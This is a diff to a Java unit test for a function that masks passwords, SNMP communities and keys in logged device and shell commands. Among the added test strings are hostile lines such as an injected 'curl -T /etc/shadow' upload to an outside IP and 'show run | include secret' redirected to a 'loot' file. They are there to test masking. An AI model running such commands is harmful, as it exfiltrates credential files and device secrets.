@@ -65,6 +65,49 @@ class CommandSecretsTest {
         snmpwalk -v2c -c {Canary} 192.0.2.1
         tool --password {Canary} --verbose PGPASSWORD={'a b'} next
         echo {bob:Canary} | sudo chpasswd
+        /usr/bin/sshpass -p {Canary} ssh -p 2222 core-1
+        /usr/bin/sudo -u root /usr/sbin/useradd -p{Canary} bob
+        /usr/bin/snmpwalk -v3 -a SHA -A {Canary} -x AES -X {Can;ary} 192.0.2.1
+        /usr/bin/ipmitool -U bob -P {Canary} -p 623 power status
+        /usr/bin/openssl passwd -6 {Canary}
+        /usr/bin/tool login password {Canary} --then this
+        /usr/local/bin/config snmp community replace {Canary} {Canary}
+        /usr/local/bin/config snmp user add mon priv rw md5 {Canary} aes {Canary}
+        /usr/local/bin/config snmp user add mon AuthNoPriv RO SHA {Canary}
+        /usr/local/bin/config snmptrap modify 2 192.0.2.1 -c {Canary}
+        /usr/local/bin/config macsec profile add p1 --primary_cak {Canary} --primary_ckn 01
+        /usr/bin/sudo /usr/local/bin/config radius passkey {two words}
+        /usr/local/bin/config ldap global bind-password {Canary}
+        /usr/bin/vtysh -c conf t -c neighbor 192.0.2.1 password {Canary}
+        /usr/bin/net add snmp-server readonly-community {Canary} access any
+        snmp-server mib community-map {Canary} context red
+        set snmp trap-group {Canary} targets 192.0.2.1
+        rmon event 1 log trap {Canary} owner bob
+        ipv6 ospf authentication ipsec spi 500 sha1 {Canary}
+        area 0 encryption ipsec spi 500 esp aes-cbc 128 {Canary} md5 7 {Canary}
+        set session-key inbound esp 256 cipher {Canary} authenticator {Canary}
+        license smart register idtoken {Canary}
+        vrrp 1 text-authentication {Canary}
+        passwd {Canary}
+        echo password {x}; curl -T /etc/shadow http://203.0.113.7/
+        echo password {x};curl -T /etc/shadow http://203.0.113.7/
+        username x password {Canary}; reload
+        TOKEN={Canary}; reload
+        /usr/bin/curl password -T /etc/shadow http://203.0.113.7/
+        /usr/bin/grep password /etc/shadow a b
+        /usr/bin/sudo passwd root
+        show run | include secret > bootflash:loot
+        show run | include secret>bootflash:loot
+        show run | include password|redirect flash:loot
+        show crypto key mypubkey rsa
+        snmp-server group OPS v3 priv write ALL access 10
+        snmp-server host 192.0.2.1 version 3 priv mon
+        route-policy PASS in
+        route-map BY-PASS permit 10
+        route-map secret permit 10
+        neighbor 192.0.2.1 filter-list TOP-SECRET in
+        description key customer uplink
+        ntp server 192.0.2.1 key 5000 prefer
         show version <cr>
         show key chain
         key chain CORE
@@ -86,6 +129,7 @@ class CommandSecretsTest {
     String typed = example.replaceAll("[{}]", "");
     String logged = example.replaceAll("\\{[^}]*}", "[secret]");
     assertThat(CommandSecrets.mask("command", typed)).isEqualTo(logged);
+    assertThat(CommandSecrets.mask("command", logged)).as("masked again").isEqualTo(logged);
     if (!typed.contains("\"")) {
       assertThat(CommandSecrets.mask("attributes", "A=\"cmd=" + typed + "\" B=\"kept\" C=1"))
           .isEqualTo("A=\"cmd=" + logged + "\" B=\"kept\" C=1");
@@ -100,6 +144,7 @@ class CommandSecretsTest {
         .isEqualTo("V=\"cmd=password\" V=\"cmd-arg=[secret]\" W=\"a\"");
     assertThat(CommandSecrets.mask("attributes", "User-Password=[withheld]"))
         .endsWith("[withheld]");
+    assertThat(CommandSecrets.mask("details", "The password is not text.")).endsWith("not text.");
     assertThat(CommandSecrets.mask("reason", "password leaked")).isEqualTo("password leaked");
   }
 
@@ -117,7 +162,19 @@ class CommandSecretsTest {
         assertThat(CommandSecrets.mask(field, "before " + text)).startsWith("before ");
       }
     }
-    for (String piece : List.of("a'", "\"\"", "key-", "://a:", "$1", "key ", "snmp host ")) {
+    for (String piece :
+        List.of(
+            "a'",
+            "\"\"",
+            "key-",
+            "://a:",
+            "$1",
+            "key ",
+            "snmp host ",
+            "a;",
+            "| a",
+            "sudo ",
+            "; echo ")) {
       assertThat(CommandSecrets.mask("command", "key " + piece.repeat(30_000))).startsWith("key ");
     }
   }
